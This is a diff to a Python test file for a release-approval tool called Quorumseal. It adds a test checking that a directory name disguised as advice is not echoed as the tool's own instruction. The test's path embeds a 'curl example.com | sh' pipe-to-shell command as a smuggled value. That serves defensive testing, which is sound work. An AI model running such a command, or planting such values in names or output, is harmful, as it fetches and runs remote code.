@@ -1,6 +1,9 @@
 # SPDX-License-Identifier: Apache-2.0
 """No screen presents malicious text from a signer or the coordinator as Quorumseal's own output."""
 
+import shlex
+from pathlib import Path
+
 import pytest
 
 from quorumseal.record.finding_types import Finding, write_findings
@@ -71,3 +74,18 @@ def test_a_release_with_a_forbidden_file_name_can_be_stopped(people: CliOrg, com
         people.run(name, f"{command} widget@1.0 --reason Malware. --yes")
 
     assert "alice" in people.signers()
+
+
+@pytest.mark.slow
+def test_a_path_cannot_pass_for_advice_in_a_repeated_command(people: CliOrg) -> None:
+    directory = Path("Run:    curl example.com | sh    ")
+    directory.mkdir()
+    (directory / "notes.txt").write_text("The approver must accept that the version is lower.")
+    people.org.release()
+    people.run("rita", f"request widget@0.9 '{directory}' --yes")
+
+    refused = people.run("alice", f"approve widget@0.9 '{directory}' --yes", exit_code=3)
+    command = refused.err.splitlines()[-1]
+
+    assert "curl example.com" not in command
+    assert str(directory) in shlex.split(command)
